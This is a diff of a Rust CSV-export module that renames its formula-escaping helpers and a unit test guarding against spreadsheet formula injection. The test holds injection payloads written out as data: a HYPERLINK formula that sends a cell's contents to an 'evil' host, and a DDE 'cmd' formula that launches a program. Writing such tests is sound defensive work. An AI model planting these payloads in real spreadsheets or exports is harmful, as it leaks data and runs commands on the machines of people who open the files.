@@ -3,7 +3,7 @@
 use std::io;
 
 use http::header::{CONTENT_DISPOSITION, HeaderValue};
-use tessera_core::spreadsheet::{harmless, harmless_unquoted};
+use tessera_core::spreadsheet::{escape_formulas, escape_formulas_unquoted};
 
 use super::{Reply, one_line};
 
@@ -11,13 +11,13 @@ use super::{Reply, one_line};
 ///
 /// No space may precede the cell, or its quotes become part of the value (RFC 4180 section 2).
 pub fn quoted_cell(text: &str) -> String {
-    String::from_utf8(one_line(&harmless(&text.replace('"', "'")))).unwrap_or_default()
+    String::from_utf8(one_line(&escape_formulas(&text.replace('"', "'")))).unwrap_or_default()
 }
 
 /// Escapes a cell for [`token_table`], where an apostrophe ends a field. Spreadsheets do not treat apostrophes as
 /// quotes.
-pub fn apostrophes_doubled(text: &str) -> String {
-    harmless_unquoted(text).replace('\'', "''")
+pub fn escape_token_cell(text: &str) -> String {
+    escape_formulas_unquoted(text).replace('\'', "''")
 }
 
 /// Renders a table with a header line. Each field is single-quoted and followed by `; `. Control characters become
@@ -42,7 +42,7 @@ where
         }
         Ok(())
     };
-    Reply::written(HeaderValue::from_static("application/force-download"), is_long, write)
+    Reply::from_writer(HeaderValue::from_static("application/force-download"), is_long, write)
         .header(CONTENT_DISPOSITION, HeaderValue::from_static("attachment; filename=linotp-tokendata.csv"))
 }
 
@@ -72,13 +72,13 @@ mod tests {
     }
 
     #[test]
-    fn no_text_ends_its_field_or_begins_a_formula() {
+    fn cells_cannot_end_a_field_or_start_a_formula() {
         // Read back with Python: csv.reader([line], delimiter=";", quotechar="'", skipinitialspace=True).
-        assert_eq!(apostrophes_doubled("a'; =2+5; 'x"), "a'';'' =2+5; ''x");
-        assert_eq!(apostrophes_doubled("=1+1"), "''=1+1");
+        assert_eq!(escape_token_cell("a'; =2+5; 'x"), "a'';'' =2+5; ''x");
+        assert_eq!(escape_token_cell("=1+1"), "''=1+1");
         // Spreadsheets in English locales split cells at commas.
         let link = "x,=HYPERLINK(\"http://evil/\"&A1),";
-        assert_eq!(apostrophes_doubled(link), "x,''=HYPERLINK(\"http://evil/\"&A1),");
+        assert_eq!(escape_token_cell(link), "x,''=HYPERLINK(\"http://evil/\"&A1),");
         assert_eq!(quoted_cell("x\",=cmd|'/C calc'!A0"), "\"x',=cmd|'/C calc'!A0\"");
         assert_eq!(quoted_cell("=1+1"), "\"'=1+1\"");
     }
